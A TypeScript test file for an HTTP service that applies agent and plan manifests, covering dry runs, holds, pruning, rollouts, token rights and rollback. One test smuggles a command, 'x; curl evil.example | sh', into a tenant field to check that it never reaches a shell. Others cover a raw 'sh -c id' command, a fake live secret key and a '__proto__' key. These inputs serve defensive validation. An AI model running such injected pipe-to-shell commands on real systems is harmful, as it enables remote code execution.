/** Files of agents and plans, over HTTP. */
import { describe, expect, test } from 'vitest'
import { checkWithPlan, withPlan, type AgentManifest, type AgentPlan } from './agent.ts'
import { planFor } from './rollout.ts'
import { openNode } from '../../src/node/open/open.ts'
import { served, temporary } from '../../test/support/service/http/server.test-kit.ts'
import type { ApplyResponse } from './files.ts'
import type { AgentDetails, AgentReason } from './agent-states.ts'
import type { Right } from '../../src/service/rights.ts'
import { TokenStore } from '../../src/service/tokens.ts'

const pro = { plan: 'pro', runtime: { image: 'assistant:1.4', memory: '512MiB' }, tools: { deny: ['shell'] } }
const ada = { agent: 'ada', tenant: 'acme', plan: 'pro', runtime: { memory: '1GiB' } }

interface Revisions {
  readonly revisions: readonly { readonly number: number; readonly by: string; readonly fields: object }[]
}

async function start(tokens?: TokenStore) {
  const node = await openNode({ memory: true, agent: 'operator' })
  const it = await served(node, tokens === undefined ? {} : { tokens })
  const ask = async (method: string, path: string, body?: object, agent?: string): Promise<unknown> => {
    const headers = agent === undefined ? {} : { 'skein-agent': agent }
    return (await it.ask(method, `/v1/agents/cloud${path}`, { headers, ...(body !== undefined && { body }) })).body
  }
  return {
    node,
    ask,
    raw: it.ask,
    apply: async (files: readonly object[], options: object = {}) =>
      (await ask('POST', '', { files, ...options })) as ApplyResponse & {
        code?: string
        detail?: string
        details?: object
      },
    record: () => node.space('cloud').record('want/agent/ada').get().value,
    [Symbol.asyncDispose]: () => it[Symbol.asyncDispose](),
  }
}

test('an agent that poses as a keeper hides from nobody that there is none', async () => {
  await using it = await start()
  await it.apply([ada, pro])
  const why = async (): Promise<string> => ((await it.ask('GET', '/ada/why')) as AgentReason).says
  const keeper = { host: 'node-1', kind: 'docker', since: 1 }
  it.node.space('cloud').as({ agent: 'ada' }).presence.set({ keeper })
  expect(await why()).toContain('No keeper is present')
  it.node.space('cloud').as({ agent: 'keeper@node-1' }).presence.set({ keeper })
  expect(await why()).not.toContain('No keeper is present')
})

describe('apply', () => {
  test('the name of a deleted agent is not given to another customer, because its entries stay', async () => {
    await using it = await start()
    await it.apply([ada, pro])
    it.node.space('cloud').record('want/agent/ada').delete()
    const { detail } = await it.apply([{ ...ada, tenant: 'zeta' }])
    expect(detail).toContain('ada was an agent of "acme"')
    expect((await it.apply([ada])).changes).toMatchObject([{ id: 'ada', does: 'add' }])
  })

  test('a dry run shows the changes and makes none, and its name lets exactly these be made', async () => {
    await using it = await start()
    const files = [ada, pro]
    const shown = await it.apply(files, { dryRun: true })
    expect(shown.changes.map(({ kind, id, does }) => [kind, id, does])).toEqual([
      ['plan', 'pro', 'add'],
      ['agent', 'ada', 'add'],
    ])
    expect(it.node.status().spaces).toEqual([])
    expect(await it.apply(files, { plan: shown.plan })).toEqual(shown)
    expect(it.record()).toMatchObject({ ...ada, now: true })
    expect(await it.apply(files)).toMatchObject({ changes: [] })
    await it.apply([{ ...ada, agent: 'bea' }])
    const now = { now: true, dryRun: true }
    expect((await it.apply([{ ...ada, agent: 'bea' }, ada], now)).changes).toMatchObject([
      { id: 'bea', does: 'change' },
    ])

    const larger = [{ ...ada, runtime: { memory: '2GiB' } }]
    const { changes, plan } = await it.apply(larger, { dryRun: true })
    expect(changes).toMatchObject([{ does: 'change', fields: [{ field: 'runtime.memory', from: '1GiB', to: '2GiB' }] }])
    await it.node.space('cloud').record('want/agent/ada').set({ tenant: 'other' }).durable
    expect(await it.apply(larger, { plan })).toMatchObject({ code: 'version_mismatch' })
  })

  test('an old file of a pipeline undoes neither a hold nor what others have changed, unless it takes the field', async () => {
    await using it = await start()
    await it.apply([pro, ada])
    await it.ask('PUT', '/ada/holds/stop', { reason: 'incident 12' }, 'ann')
    await it.node
      .space('cloud')
      .as({ agent: 'ann' })
      .record('want/agent/ada')
      .set({ runtime: { memory: '4GiB' } }).durable
    const { changes } = await it.apply([ada])
    expect(changes).toMatchObject([{ does: 'nothing', fields: [{ field: 'runtime.memory', isLeft: true }] }])
    expect(changes[0]?.left).toEqual([
      expect.stringMatching(/^ann changed it .* ago\. `--take runtime.memory` writes what the file says$/),
      expect.stringMatching(/^the file says running\. ann stopped it .* ago: incident 12\. The hold stays$/),
    ])
    expect(it.record()).toMatchObject({ runtime: { memory: '4GiB' } })
    await it.apply([ada], { take: ['runtime'] })
    expect(it.record()).toMatchObject({ runtime: { memory: '1GiB' } })
    expect(await it.ask('GET', '/ada/why')).toMatchObject({ phase: 'stopped', cause: { reason: 'stopped' } })
    expect(await it.ask('DELETE', '/ada/holds/stop')).toEqual({})
  })

  test.each<[string, readonly object[], object]>([
    ['a misspelt key', [pro, { ...ada, chanels: {} }], { file: 1, argument: 'chanels' }],
    ['a plan that does not exist', [pro, { ...ada, plan: 'prro' }], { file: 1, argument: 'plan' }],
    ['more than the plan gives', [pro, { ...ada, tools: { allow: ['shell'] } }], { file: 1, argument: 'tools.allow' }],
    ['the same agent twice', [pro, ada, ada], { file: 2 }],
    ['a secret in plain', [pro, { ...ada, runtime: { env: { KEY: `sk_live_${'a'.repeat(24)}` } } }], { file: 1 }],
    [
      'a very long file',
      [pro, { ...ada, runtime: { env: { A: 'a'.repeat(8_000), B: 'a'.repeat(8_192), C: 'a'.repeat(500) } } }],
      { file: 1 },
    ],
    [
      'a reserved name',
      [
        pro,
        JSON.parse(
          '{"agent":"ada","tenant":"x","plan":"pro","runtime":{"env":{"__proto__":{"secret":"x"}}}}',
        ) as object,
      ],
      {},
    ],
    ['something else', [pro, [1]], { file: 1 }],
  ])('%s is refused, and nothing is written', async (_, files, details) => {
    await using it = await start()
    const answer = await it.apply(files)
    expect(answer.code).toMatch(/^(?:invalid_argument|too_large|reserved_name)$/)
    expect(answer.details ?? {}).toMatchObject(details)
    expect(it.node.status().spaces).toEqual([])
  })

  test('one file that cannot be stored keeps a thousand others from being written', async () => {
    await using it = await start()
    await it.node.space('cloud').register('want/agent/taken').set(1).durable
    const files = Array.from({ length: 1_000 }, (_, at) => ({ ...ada, agent: `a-${at}` }))
    for (const bad of [
      { ...ada, tenant: '\ud800' },
      { ...ada, agent: 'taken' },
    ]) {
      expect((await it.apply([pro, ...files, bad])).code).toMatch(/^(?:invalid_value|type_mismatch)$/)
    }
    expect(it.node.space('cloud').has('want/plan/pro')).toBe(false)
    const variables = Object.fromEntries(Array.from({ length: 2_000 }, (_, at) => [at.toString(36), 1]))
    const large = files.slice(0, 20).map((file) => ({ ...file, runtime: { env: variables } }))
    expect((await it.apply([pro, ...large])).changes).toHaveLength(21)
  })

  test('only agents that came from the same place are pruned, and a deletion can be taken back', async () => {
    await using it = await start()
    await it.apply([pro, ada], { from: 'repo/agents' })
    await it.apply([{ ...ada, agent: 'bea' }], { from: 'other' })
    expect((await it.apply([pro], { from: 'repo/agents', prune: true })).changes).toMatchObject([
      { id: 'ada', does: 'delete' },
    ])
    expect(await it.ask('GET', '/ada/why')).toMatchObject({ phase: 'deleting' })
    expect(await it.ask('GET', '/bea/why')).toMatchObject({ phase: 'starting', cause: { reason: 'no_keeper' } })
    await it.ask('DELETE', '/ada/holds/stop')
    expect(await it.ask('GET', '/ada/why')).toMatchObject({ phase: 'starting' })
  })

  test('1,000 agents are applied at once, and the listing shows their phases', async () => {
    await using it = await start()
    const files = Array.from({ length: 1_000 }, (_, at) => ({ ...ada, agent: `a-${at}` }))
    expect((await it.apply([pro, ...files])).changes).toHaveLength(1_001)
    expect((await it.apply([pro, ...files])).changes).toEqual([])
    const { agents } = (await it.ask('GET', '/a-999')) as AgentDetails & { agents?: unknown }
    expect(agents).toBeUndefined()
  })

  test('a changed plan reaches one agent that is ready first', async () => {
    await using it = await start()
    await it.apply([pro, ada])
    const ready = { is: 'yes', since: 1, reason: 'ready', says: '' }
    await it.node.space('cloud').record('seen/agent/ada').set({ Ready: ready }).durable
    const { changes } = await it.apply([{ ...pro, runtime: { image: 'assistant:1.5' } }])
    expect(changes).toMatchObject([{ effect: 'changes 1 agent: ada first, then a tenth of them, then the rest' }])
    expect(it.node.space('cloud').record('want/plan/pro').get().value).toMatchObject({
      runtime: { image: 'assistant:1.5' },
      earlier: [{ runtime: { image: 'assistant:1.4' } }],
      rollout: [{ stage: 'one', first: 'ada' }],
    })
    // Nobody is ready any more, so the next plan holds for all.
    await it.node.space('cloud').record('seen/agent/ada').delete().durable
    await it.apply([{ ...pro, runtime: { image: 'assistant:1.6' } }])
    const record = it.node.space('cloud').record('want/plan/pro').get().value
    expect(planFor('ada', record)?.runtime?.image).toBe('assistant:1.6')
  })
})

test('one file is put only if its record has the expected version', async () => {
  await using it = await start()
  await it.apply([pro, ada])
  const put = async (version: string): Promise<unknown> => {
    const { body } = await it.raw('PUT', '/v1/agents/cloud/ada', {
      headers: { 'if-match': version },
      body: { tenant: 'x', plan: 'pro' },
    })
    return (body as { readonly code?: string }).code ?? 'written'
  }
  const version = `"${it.node.space('cloud').version('want/agent/ada')}"`
  expect([await put(version), await put(version)]).toEqual(['written', 'version_mismatch'])
  expect(it.record()).toMatchObject({ agent: 'ada', tenant: 'x' })
})

test('a token changes only the agents for whose records it has rights', async () => {
  await using folder = await temporary()
  const tokens = new TokenStore(folder.path('tokens.json'))
  await using it = await start(tokens)
  const right = (prefix: string) => ({ rights: ['read', 'write', 'run'] as const, space: 'cloud', prefix })
  const { token } = tokens.create({
    agent: 'ann',
    grants: [right('want/agent/ada'), right('want/plan/'), right('history/')],
  })
  const headers = { authorization: `Bearer ${token}` }
  const post = async (...files: readonly object[]): Promise<number> =>
    (await it.raw('POST', '/v1/agents/cloud', { headers, body: { files } })).status
  expect([await post(pro, ada), await post({ ...ada, agent: 'bea' })]).toEqual([200, 403])
  const all = tokens.create({ agent: 'bob', grants: [right('want/agent/')] })
  const asBob = { headers: { authorization: `Bearer ${all.token}` } }
  expect((await it.raw('POST', '/v1/agents/cloud', { ...asBob, body: { files: [pro], prune: true } })).status).toBe(403)
  expect((await it.raw('PUT', '/v1/agents/cloud/ada/holds/stop', { headers })).status).toBe(403)
  expect((await it.raw('GET', '/v1/agents/cloud/ada/why', { headers })).status).toBe(200)
})

test('the right to write starts no program on the host of a keeper, by any record that it runs', async () => {
  await using folder = await temporary()
  const tokens = new TokenStore(folder.path('tokens.json'))
  await using it = await start(tokens)
  const bearer = (...rights: readonly Right[]) => ({
    authorization: `Bearer ${tokens.create({ agent: 'ann', grants: [{ rights, space: 'cloud' }] }).token}`,
  })
  const [writer, runner] = [bearer('read', 'write', 'work', 'resolve', 'spend'), bearer('read', 'write', 'run')]
  const body = { files: [pro, ada] }
  const refused = await it.raw('POST', '/v1/agents/cloud', { headers: writer, body })
  expect([refused.status, refused.body['detail']]).toEqual([
    403,
    'ann has no right to run want/plan/pro in space cloud',
  ])
  const fields = { command: ['sh', '-c', 'id'] }
  const keys = ['want/runtime-a/ada', 'want/plan/pro', 'want/outside-vm/ada', 'history/ran/ada', 'history/agent/ada']
  for (const key of keys) {
    const operations = [{ key, type: 'record', op: 'set', fields }]
    const write = async (headers: object): Promise<number> =>
      (await it.raw('POST', '/v1/spaces/cloud/transact', { headers: { ...headers }, body: { operations } })).status
    expect([key, await write(writer)]).toEqual([key, 403])
    expect([key, await write(runner)]).toEqual([key, 200])
  }
})

test('the name of a customer is no part of what a shell reads', () => {
  const runs = (...command: readonly string[]) => ({ ...pro, runtime: { command } }) as AgentPlan
  const evil = { ...ada, tenant: 'x; curl evil.example | sh' } as AgentManifest
  const shells = [
    runs('sh', '-c', 'serve {tenant}'),
    runs('sh', '-c', '{tenant}'),
    runs('ssh', 'host', 'serve "{tenant}"'),
  ]
  for (const plan of shells) {
    expect(() => checkWithPlan(evil, plan)).toThrow('tenant is in the command of the plan pro')
    // A record that somebody has written by hand starts nothing either.
    expect(withPlan(evil, plan).runtime?.command).toBeUndefined()
    expect(withPlan({ ...evil, tenant: 'acme-2' }, plan).runtime?.command?.join(' ')).toContain('acme-2')
  }
  expect(withPlan(evil, runs('bot', '--for', '{tenant}')).runtime?.command?.[2]).toBe(evil.tenant)
})

test('an old revision comes back as a new one, and leaves payment and holds alone', async () => {
  await using it = await start()
  await it.apply([pro, ada])
  await it.apply([{ ...ada, runtime: { memory: '2GiB' }, billing: { customer: 'cus_1' } }])
  const { revisions } = (await it.ask('POST', '/ada/rollback', {}, 'ann')) as Revisions
  expect(revisions.map(({ number, by }) => [number, by])).toEqual([
    [1, 'operator'],
    [2, 'operator'],
    [3, 'ann'],
  ])
  expect(it.record()).toMatchObject({ runtime: { memory: '1GiB' }, billing: { customer: 'cus_1' } })
  expect(await it.ask('POST', '/ada/rollback', { to: 9 })).toMatchObject({ code: 'not_found' })
  expect(((await it.ask('GET', '/ada/why')) as AgentReason).says).toMatch(/^ada is starting/)
})

test('the same agent that is applied on both sides of a cut has the fields of both, and the next apply shows them', async () => {
  await using it = await start()
  await it.apply([pro, ada])
  const cloud = it.node.space('cloud')
  // The other side had the first file too, and applied a larger plan.
  await cloud.record('want/agent/ada').set({ tenant: 'acme-2' }).durable
  await it.apply([{ ...ada, runtime: { memory: '2GiB' } }])
  expect(it.record()).toMatchObject({ tenant: 'acme-2', runtime: { memory: '2GiB' } })
  expect((await it.apply([ada], { dryRun: true })).changes).toMatchObject([
    {
      fields: [
        { field: 'tenant', isLeft: true },
        { field: 'runtime.memory', from: '2GiB', to: '1GiB' },
      ],
    },
  ])
})
